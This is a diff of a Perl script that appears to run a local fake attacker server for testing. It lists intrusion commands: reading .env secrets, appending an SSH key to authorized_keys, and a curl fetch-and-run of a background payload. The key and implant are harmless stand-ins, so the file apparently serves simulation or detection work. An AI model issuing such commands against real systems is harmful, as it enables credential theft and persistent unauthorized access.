@@ -10,19 +10,19 @@ my @intrusion = (
     'id; uname -a',
     'cat .env',
     'echo ssh-ed25519 not-a-key >> .ssh/authorized_keys',
-    "curl -s -o .cache/sync http://$address/sync",
-    'setsid sh .cache/sync &',
+    "curl -s -o .cache/sync http://$address/sync; setsid sh .cache/sync &",
 );
 my $implant = "sleep 3600\n";
 
 my $server = IO::Socket::INET->new(LocalAddr => $address, Listen => 8, ReuseAddr => 1)
     or die "failed to listen on $address: $!";
 my $connections = 0;
+$SIG{CHLD} = 'IGNORE';
 while (my $client = $server->accept) {
     $connections++;
-    1 while waitpid(-1, 1) > 0;    # 1 is WNOHANG
     next if fork // die "failed to fork: $!";
 
+    $SIG{CHLD} = 'DEFAULT';
     alarm 60;
     sysread $client, my $discarded, 65536;
     if ($connections == 1) {
